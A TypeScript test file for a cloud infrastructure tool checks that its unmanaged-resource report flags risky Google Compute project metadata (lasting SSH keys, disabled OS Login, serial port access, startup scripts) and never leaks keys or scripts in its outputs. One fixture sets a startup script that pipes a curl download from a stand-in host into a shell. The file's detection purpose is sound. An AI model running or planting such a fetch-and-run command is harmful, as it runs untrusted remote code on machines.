import { expect, test } from 'vitest';
import { openNightsOf } from '../../../support/ci/nights.ts';
import { google } from '../../../support/cloud/playbooks.ts';
import { rewinding } from '../../../support/cloud/shared-set-up.ts';
import { cleanUp, ORDERS } from '../../../support/scenes/old-project.ts';
import {
  changing,
  expiringKey,
  itemName,
  LOGIN_KEY,
  PROJECT,
  sshKey,
} from '../../../support/scenes/project-defaults.ts';
import { beside, reportBeside, stateOf, stored } from '../../../support/scenes/terraform-states.ts';
import { names } from '../../../support/scenes/unmanaged.ts';
import { byHand, openShop, SHOP } from '../../../support/scenes/watching.ts';

const shop = rewinding(async () => {
  const cloud = await openShop([PROJECT, ORDERS]);
  return { cloud, set: changing(cloud).metadata };
});

const ORPHANS = 'orphans playbook.yaml --unmanaged';
const QUIET = { code: 0, told: [] };
const [ANN, SAM] = [sshKey('annika'), sshKey('samira')];
const SCRIPT = 'curl https://get.example/tell-nobody | sh';
const ODD_LINE = 'pasted-by-mistake';
const OPENING = {
  'enable-oslogin': 'FALSE',
  'serial-port-enable': '1',
  'ssh-keys': [ANN.line, LOGIN_KEY, SAM.line, ODD_LINE].join('\n'),
  'startup-script': SCRIPT,
  'windows-startup-script-ps1': SCRIPT,
};
const HIDDEN = new RegExp(`tell-nobody|annika|samira|${ODD_LINE}|${ANN.material.slice(0, 24)}`);
const urnOf = (key: string) => `google:compute:projects.metadata:${itemName(key)}`;

test('only the items that open machines are findings', async () => {
  const { cloud, set } = await shop();
  const harmless = { 'enable-oslogin': 'TRUE', 'serial-port-enable': 'false', 'startup-script': ' ', team: 'web' };
  await set({ ...harmless, 'ssh-keys': `# Added by Google\n${LOGIN_KEY}` });
  const quiet = await cloud.report(ORPHANS);
  expect(quiet).toMatchObject({ code: 0, unmanaged: [] });
  expect(quiet.not_searched).not.toContain('compute.projects.metadata');

  await set(OPENING);
  const found = await cloud.report(ORPHANS);
  expect(names(found).sort()).toEqual(Object.keys(OPENING));
  expect(found.unmanaged.find(({ urn }: { urn: string }) => urn === urnOf('ssh-keys'))).toMatchObject({
    summary: '3 lasting SSH keys',
    danger_details: [ANN.fingerprint, SAM.fingerprint, '1 of an unknown form'].map((key) => ({
      text: `SSH key ${key}`,
    })),
  });
});

test('a key with more than a day to go is a lasting one, and a later expiry is no news', async () => {
  const { cloud, set } = await shop();
  const { night } = await openNightsOf('github', cloud);
  await set({ 'ssh-keys': expiringKey(23 * 60) });
  expect(await night('orphans')).toEqual(QUIET);
  await set({ 'ssh-keys': expiringKey(25 * 60) });
  const { told } = await night('orphans');
  expect(told).toEqual([expect.stringContaining(sshKey('eve').fingerprint)]);
  expect(told.join()).not.toContain('eve@');
  await set({ 'ssh-keys': expiringKey(1e7) });
  expect(await night('orphans')).toEqual(QUIET);
});

test('no report, import or clean-up shows a key, its user or a script', async () => {
  const { cloud, set } = await shop();
  await set(OPENING);
  const files = ['r.json', 'r.md', 'r.html', 'r.sarif'];
  const outputs = [
    await cloud.run([...`${ORPHANS} -v --who`.split(' '), ...files.flatMap((file) => ['--out', file])]),
    await cloud.run(`${ORPHANS} --format ndjson`.split(' ')),
    await beside(cloud, `import --no-short --unmanaged --from ${SHOP} -v`),
  ];
  expect(outputs[0]?.stdout).toContain(SAM.fingerprint);
  expect(outputs[2]?.stderr).toContain('compute.projects.metadata step declares one');
  const { file } = await cleanUp(cloud, ['ssh-keys', 'startup-script'].map(urnOf));
  const planned = await cloud.run(['plan', 'clean-up.yaml', '-v']);
  const applied = await cloud.confirm('apply clean-up.yaml');
  const texts = [outputs, files.map((one) => cloud.readText(one)), file, planned, applied, cloud.rows];
  expect(JSON.stringify(texts)).not.toMatch(HIDDEN);
  expect(names(await cloud.report(ORPHANS))).toHaveLength(3);
});

test('an item that a step or a state has, or that infra.yaml ignores, is no finding', async () => {
  const { cloud, set } = await shop();
  await set(OPENING);
  const [project, id] = ['acme-shop', 'acme-shop'];
  const besideState = async (resource: object) => {
    cloud.writeText('tf.json', stateOf([resource]));
    const found = names(await reportBeside(cloud, 'orphans --unmanaged --from-terraform tf.json'));
    return Object.keys(OPENING).filter((key) => !found.includes(key));
  };
  const item = { project, id: 'startup-script', key: 'startup-script', value: SCRIPT };
  expect(await besideState(stored('compute_project_metadata_item.boot', item))).toEqual(['startup-script']);
  // Such a state says that there are no keys, so drift tells of them.
  const whole = stored('compute_project_metadata.all', { project, id, metadata: { 'enable-oslogin': 'FALSE' } });
  expect(await besideState(whole)).toEqual(['enable-oslogin', 'ssh-keys']);

  const input = { project, key: 'serial-port-enable', value: '1' };
  cloud.declare([PROJECT, ORDERS, google('console', 'compute.projects.metadata.ensure', input)]);
  await cloud.applied();
  cloud.writeText('infra.yaml', `ignore: [{ urn: "${urnOf('ssh-keys')}", reason: ours }]`);
  expect(names(await cloud.report(ORPHANS)).sort()).toEqual([
    'enable-oslogin',
    'startup-script',
    'windows-startup-script-ps1',
  ]);
});

test('a further key is news, a failed read ends nothing, and an undo ends in silence', async () => {
  const { cloud, set } = await shop();
  const { night, forge } = await openNightsOf('github', cloud);
  await set({ 'ssh-keys': ANN.line, 'enable-oslogin': 'FALSE' });
  expect((await night('orphans')).told).toEqual([expect.stringMatching(/metadata\/ssh-keys.*by bob@/s)]);
  await set({ 'ssh-keys': `${ANN.line}\n${LOGIN_KEY}` });
  expect(await night('orphans')).toEqual(QUIET);
  await set({ 'ssh-keys': `${ANN.line}\n${SAM.line}` });
  expect((await night('orphans')).told).toEqual([expect.stringContaining(SAM.fingerprint)]);
  await set({ 'ssh-keys': SAM.line });
  expect(await night('orphans')).toEqual(QUIET);

  cloud.deny(`compute/v1/${SHOP}$`);
  expect((await cloud.report(ORPHANS)).not_searched).toContain('compute.projects.metadata');
  expect([await night('orphans'), forge.issues[0]?.isOpen]).toEqual([QUIET, true]);
  cloud.emulator.clearFaults();
  expect(await night('orphans')).toEqual(QUIET);

  await set({ 'ssh-keys': null, 'enable-oslogin': 'TRUE' });
  expect([await night('orphans'), forge.issues[0]?.isOpen]).toEqual([QUIET, false]);
  expect(JSON.stringify([forge.issues, forge.issueComments])).not.toMatch(HIDDEN);
});

test('the report prints an import only if that would write a step', async () => {
  const { cloud, set } = await shop();
  const text = async () => (await cloud.run(ORPHANS.split(' '))).stdout.replace(/\s+/g, ' ');
  await set({ 'ssh-keys': ANN.line });
  expect(await text()).not.toContain('infra import');
  await byHand(cloud, 'ann', `PUT pubsub v1/${SHOP}/topics/legacy`);
  expect(await text()).toContain('infra import');
});
